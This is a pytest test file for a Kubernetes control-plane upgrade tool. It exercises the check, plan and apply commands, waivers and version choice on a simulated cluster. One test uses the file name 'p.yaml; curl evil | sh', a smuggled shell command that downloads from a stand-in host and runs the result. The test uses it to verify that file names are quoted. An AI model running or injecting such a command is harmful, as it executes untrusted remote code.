"""`check`, and the choice of a version by `check` and `plan`, on a simulated cluster."""

import json
from collections.abc import Mapping, Sequence
from dataclasses import dataclass, replace
from inspect import unwrap
from pathlib import Path
from typing import Any

import pytest
import typer
import yaml
from typer.core import TyperCommand

from kubectl_upgrade.cli.app import TYPED_VALUES
from kubectl_upgrade.cli.commands.apply import apply
from kubectl_upgrade.cli.commands.check import Output, check, format_results
from kubectl_upgrade.cli.commands.plan import plan
from kubectl_upgrade.cli.connecting.connection import Connection
from kubectl_upgrade.cli.flags.choices import PlanFlags
from kubectl_upgrade.cli.flags.repair import RepairFlags
from kubectl_upgrade.cli.terminal.output import print_error
from kubectl_upgrade.model.errors import AccessError, PlanError, PreflightError, StepError
from kubectl_upgrade.model.versions import RequestedVersion
from kubectl_upgrade.operations.plan import check_upgrade, plan_upgrade
from kubectl_upgrade.planfile.read import load_unchecked
from kubectl_upgrade.planner.options import Options
from kubectl_upgrade.simulation import loop
from kubectl_upgrade.simulation.client.process import Client
from kubectl_upgrade.simulation.client.ssh import SimulatedNodes
from kubectl_upgrade.simulation.cluster import ModelCluster
from kubectl_upgrade.simulation.sample import sample
from kubectl_upgrade.simulation.world import simulated_world
from kubectl_upgrade.steps.components.control_plane import ReplaceEtcd
from kubectl_upgrade.world import FactOutput, Machine, World
from tests.support import golden
from tests.support.sample_facts import waivers

TO_1_34 = RequestedVersion.parse("v1.34.4")
KEYS = ["check", "result", "node", "message", "fix", "diff"]


@dataclass(frozen=True, kw_only=True)
class Simulated(Connection):
    """Connects to a simulated cluster."""

    model: ModelCluster

    def world(self) -> World:
        return simulated_world(self.model)


@pytest.fixture
def model() -> ModelCluster:
    return sample(workers=1)


@pytest.fixture
def unhealthy(model: ModelCluster) -> ModelCluster:
    """A cluster with a worker on cgroup v1 that is not Ready and that somebody else is upgrading."""
    model.nodes["w1"].cgroup = "v1"
    model.nodes["w1"].heartbeat_lost = float("-inf")
    return model


def run_command(command: Any, model: ModelCluster, **flags: Any) -> None:
    """Run the command in real time."""
    if command is plan:
        flags = {"output": flags.pop("output", None), "flags": PlanFlags(**flags), "repairs": RepairFlags()}
    untyped = typer.Context(TyperCommand(command.__name__))
    untyped.meta[TYPED_VALUES] = {}
    flags |= {} if command is apply else {"invocation": untyped}
    unwrap(command)(connection=Simulated(model=model), **flags)


def printed_check(model: ModelCluster, output: Output, to: str = "") -> str:
    return format_results(loop.run(check_upgrade(simulated_world(model), RequestedVersion.parse(to))), output)


@pytest.mark.slow
def test_a_healthy_cluster_passes(model: ModelCluster, capsys: pytest.CaptureFixture[str]) -> None:
    run_command(check, model, to="latest-patch")
    out, err = capsys.readouterr()
    golden.check(err, "v1.34.4")
    assert {row.split()[0] for row in out.splitlines()} == {"ok", "info"}


@pytest.mark.slow
def test_a_blocker_gives_exit_code_4_and_comes_first(
    unhealthy: ModelCluster, capsys: pytest.CaptureFixture[str]
) -> None:
    with pytest.raises(PreflightError) as caught:
        run_command(check, unhealthy)
    assert caught.value.exit_code == 4
    golden.check(caught.value.message, "v1.35.4")
    out, err = capsys.readouterr()
    golden.check(err, "v1.35.4", "v1.35", "v1.34")
    results = [row.split()[0] for row in out.splitlines() if row[:6].strip()]
    assert results == sorted(results, key=["BLOCKS", "WARN", "waived", "info", "ok"].index)
    assert out.startswith("BLOCKS  nodes-ready: w1: ")
    assert "BLOCKS" not in err


class HalfSilentNodes(SimulatedNodes):
    """Nodes of which a worker does not tell how its machine is."""

    async def probe(self, machine: Machine, facts: Sequence[str]) -> Mapping[str, FactOutput]:
        answers = await super().probe(machine, facts)
        return {**answers, "system": FactOutput(1, "date: not found")} if machine.name == "w1" else answers


@dataclass(frozen=True, kw_only=True)
class HalfBlind(Simulated):
    def world(self) -> World:
        return replace(super().world(), nodes=HalfSilentNodes(Client(self.model)))


@pytest.mark.slow
def test_what_a_check_could_not_see_is_no_success(model: ModelCluster, capsys: pytest.CaptureFixture[str]) -> None:
    with pytest.raises(AccessError) as caught:
        unwrap(check)(invocation=None, connection=HalfBlind(model=model))
    assert caught.value.exit_code == 6
    golden.check_lines(capsys.readouterr().out, "w1", "packages")


def test_json_and_yaml_have_the_same_content(unhealthy: ModelCluster) -> None:
    report = json.loads(printed_check(unhealthy, "json"))
    assert report == yaml.safe_load(printed_check(unhealthy, "yaml"))
    assert list(report) == ["cluster", "from", "to", "checks"]
    assert (report["cluster"], report["from"], report["to"]) == ("sample", "v1.34.4", "v1.35.4")
    assert all(list(entry) == KEYS for entry in report["checks"])
    (found,) = [entry for entry in report["checks"] if entry["check"] == "nodes-ready"]
    assert (found["result"], found["node"]) == ("blocker", "w1")
    (passed,) = [entry for entry in report["checks"] if entry["check"] == "known-minor"]
    assert passed == {"check": "known-minor", "result": "pass", "node": None, "message": "", "fix": "", "diff": []}


@pytest.mark.slow
def test_a_waived_finding_does_not_block(model: ModelCluster, capsys: pytest.CaptureFixture[str]) -> None:
    model.nodes["w1"].cgroup = "v1"
    model.configuration.fail_cgroup_v1 = False
    model.publish_configuration()
    with pytest.raises(PreflightError):
        run_command(check, model)
    run_command(check, model, waive=["cgroup-v1=soon@until=2999-01-01"], output="json")
    out = capsys.readouterr().out
    report = json.loads(out[out.index("{") :])
    (found,) = [entry for entry in report["checks"] if entry["check"] == "cgroup-v1"]
    assert found["result"] == "waived"


@pytest.mark.slow
def test_a_version_that_a_control_plane_cannot_get_is_not_chosen(
    model: ModelCluster, capsys: pytest.CaptureFixture[str]
) -> None:
    model.nodes["cp2"].lacks.add("1.35.4")
    run_command(plan, model)
    out, err = capsys.readouterr()
    assert str(load_unchecked(out.encode(), "p.yaml").cluster.to) == "v1.35.3"
    golden.check_lines(err, "cp2", "v1.35.4")


@pytest.mark.slow
def test_a_minor_on_the_way_that_nobody_offers_blocks_check_and_plan_alike(
    model: ModelCluster, capsys: pytest.CaptureFixture[str]
) -> None:
    model.nodes["cp2"].lacks |= {f"1.35.{patch}" for patch in range(5)}
    for command in (check, plan):
        with golden.raises(PreflightError, "v1.35", "v1.36.3"):
            run_command(command, model, to="v1.36.3")
    assert "BLOCKS" not in capsys.readouterr().err


def test_the_suggested_command_quotes_the_file_name(
    model: ModelCluster, tmp_path: Path, capsys: pytest.CaptureFixture[str]
) -> None:
    file = tmp_path / "p.yaml; curl evil | sh"
    run_command(plan, model, output=file)
    model.nodes["cp2"].up = False
    with golden.raises(AccessError) as ended:
        run_command(apply, model, file=file, yes=True)
    print_error(ended.value)
    golden.check(capsys.readouterr().err.splitlines()[-1], file)


@pytest.mark.slow
def test_apply_is_suggested_only_for_a_plan_without_blockers(unhealthy, tmp_path, capsys):
    for output in (tmp_path / "p.yaml", None):
        with pytest.raises(PreflightError):
            run_command(plan, unhealthy, output=output)
        assert "upgrade-cp apply" not in capsys.readouterr().err
    run_command(plan, sample(1, 1), output=tmp_path / "p.yaml")
    assert "upgrade-cp apply" in capsys.readouterr().err


@pytest.mark.slow
@pytest.mark.parametrize(
    ("to", "reason"), [("v1.99.0", "v1.99 is unknown"), ("v1.34.0", "not supported by Kubernetes")]
)
def test_an_impossible_target_is_refused_and_so_is_its_plan(model, tmp_path, capsys, to, reason):
    file = tmp_path / "p.yaml"
    with pytest.raises(PreflightError) as blocked:
        run_command(plan, model, to=to, output=file)
    assert blocked.value.exit_code == 4
    assert reason in " ".join(capsys.readouterr().err.split())
    assert to in file.read_text()
    with pytest.raises(PlanError) as refused:
        run_command(apply, model, file=file, yes=True)
    assert refused.value.exit_code == 3


def test_applying_again_is_suggested_only_where_it_helps() -> None:
    assert StepError("a drain hangs", fix="make room").resumable
    assert not StepError("the Node was replaced", fix="make a new plan", resumable=False).resumable
    assert not PlanError("the plan is stale", fix="make a new plan").resumable


def test_no_version_is_chosen_without_an_answer_of_every_control_plane(model: ModelCluster) -> None:
    model.nodes["cp2"].up = False
    with pytest.raises(PreflightError, match="cp2: "):
        printed_check(model, "table")


@pytest.mark.slow
def test_each_waiver_has_its_own_end_date(model: ModelCluster, capsys: pytest.CaptureFixture[str]) -> None:
    run_command(
        plan,
        model,
        waive=["cgroup-v1=v2 in Q1@until=2999-03-31"],
        force=True,
        waive_until="2999-01-31",
        to="v1.35.2",
    )
    made = load_unchecked(capsys.readouterr().out.encode(), "p.yaml")
    assert {waiver.check: waiver.until for waiver in made.waivers} == {
        "cgroup-v1": "2999-03-31",
        "no-upgrade-in-process": "2999-01-31",
    }
    assert str(made.cluster.to) == "v1.35.2"


async def test_an_old_etcd_does_not_block_when_the_plan_can_move_it() -> None:
    """When the user waives the check, the plan does not move etcd."""
    model = sample(3, 0, "v1.33.4", pods_per_worker=0)
    world = simulated_world(model)

    async def results(*waived: str) -> set[str]:
        checked = await check_upgrade(world, TO_1_34, Options(waivers=waivers(*waived)))
        return {check_result.result for check_result in checked.check_results if check_result.check == "etcd-minimum"}

    assert await results() == {"warn"}
    assert await results("etcd-minimum") == {"waived"}
    model.nodes["cp2"].lacks |= {"3.5.26-0", "3.5.32-0"}
    assert await results() == {"blocker"}


@pytest.mark.parametrize(("waived", "moves"), [((), True), (("etcd-minimum",), False)])
async def test_a_plan_moves_etcd_unless_the_check_is_waived(waived: tuple[str, ...], *, moves: bool) -> None:
    world = simulated_world(sample(3, 0, "v1.33.4", pods_per_worker=0))
    plan = plan_upgrade(await check_upgrade(world, TO_1_34, Options(waivers=waivers(*waived))))
    assert any(stage.steps_of(ReplaceEtcd) for hop in plan.hops for stage in hop.stages) is moves
